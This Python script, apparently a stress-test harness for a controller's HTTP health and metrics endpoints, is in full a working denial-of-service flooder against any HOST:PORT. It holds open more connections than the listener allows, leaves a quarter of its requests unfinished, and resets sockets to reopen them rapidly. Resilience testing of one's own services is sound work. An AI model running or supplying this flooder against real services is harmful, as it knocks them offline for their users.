"""Floods an HTTP listener until it is killed: `http_flood.py HOST:PORT`. Prints its number of responses every second.

It keeps more connections open than the listener allows. A quarter of them never finish their request.
"""

import itertools
import os
import selectors
import socket
import struct
import sys
import time

CONNECTIONS = 400
PATHS = [b"/metrics", b"/status.json", b"/livez", b"/metrics", b"/status.json", b"/"]
REQUESTS = itertools.cycle([*(b"GET %s HTTP/1.1\r\n\r\n" % path for path in PATHS), b"GET /met", b""])


def main():
    # The attacker is on another machine, so it does not take the CPU from the controller.
    os.nice(10)
    host, port = sys.argv[1].rsplit(":", 1)
    selector = selectors.DefaultSelector()

    def connect():
        client = socket.socket()
        client.setblocking(False)
        # A reset leaves no TIME_WAIT state, which would use up the ports.
        client.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 0))
        client.connect_ex((host, int(port)))
        selector.register(client, selectors.EVENT_WRITE)

    for _ in range(CONNECTIONS):
        connect()

    responses, printed_at = 0, time.monotonic()
    while True:
        for key, events in selector.select(1):
            client = key.fileobj
            try:
                if events & selectors.EVENT_WRITE:
                    client.send(next(REQUESTS))
                    selector.modify(client, selectors.EVENT_READ)
                    continue
                if data := client.recv(1 << 20):
                    responses += data.startswith(b"HTTP/1.1 200 ")
                    continue
            except OSError:
                pass
            selector.unregister(client)
            client.close()
            connect()

        if time.monotonic() - printed_at >= 1:
            print(responses, flush=True)
            printed_at = time.monotonic()


main()
